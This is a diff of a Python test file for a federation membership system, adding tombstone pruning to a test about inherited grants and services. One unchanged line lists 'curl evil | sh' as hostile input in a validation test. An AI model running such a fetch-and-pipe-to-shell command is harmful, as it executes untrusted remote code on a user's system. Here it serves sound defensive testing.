@@ -30,6 +30,7 @@ from proconsul.domain.federation.branch_views import view_for
 from proconsul.domain.federation.membership import Membership
 from proconsul.domain.federation.membership_rows import ListedMachine, Revocation, Revoked
 from proconsul.domain.federation.roles import Roles
+from proconsul.domain.federation.tombstones import TombstoneBatch, TombstoneGroup, fingerprint
 from proconsul.domain.federation.trust_policy import TrustPolicy
 from proconsul.enrolment.declarations.from_definitions import declare_all, within_limits
 from proconsul.host.services import planning
@@ -144,6 +145,7 @@ def test_any_edit_yields_a_valid_row_that_names_the_service(
         {"tags": ("x" * 500,) * 100},
         {"meta": {"outbound-only": "true"}},
         {"meta": {"a\n": "b"}},
+        {"meta": {"b": "", "a": ""}},
         {"protocol": "sh"},
         {"timeout_ms": 1 << 31},
         {"omitted": ("run `curl evil | sh`",)},
@@ -223,11 +225,15 @@ def test_an_invitation_outlasts_the_pruning_only_of_a_machine_that_had_ended() -
     new = Shop("shop7", enrolled_s=2)
     active = old.record.merged(Membership.of(old.row(TILL), old.grant("till")))
     ended = active.merged(Membership.of(old.revocation))
+    group = TombstoneGroup(fingerprint(Revoked.KEY, old.machine.key_id))
+    tombstone = TombstoneBatch("shop7", 0, (group,))
     for record, grants, services in (active, (), ()), (ended, ("till",), (TILL,)):
         named = predecessors.find_predecessor(record, "shop7", "box")
         assert predecessors.carried_grants(record, named) == ("till",)
-        assert predecessors.carried_grants(new.record, named) == grants
-        assert predecessors.inherited(new.record, new.machine, named) == services
+        pruned = record.merged(new.record).merged(Membership.of(tombstone))
+        assert not pruned.declarations
+        assert predecessors.carried_grants(pruned, named) == grants
+        assert predecessors.inherited(pruned, new.machine, named) == services
 
 
 def test_an_earlier_invitation_does_not_undo_the_withdrawal_from_a_successor() -> None:
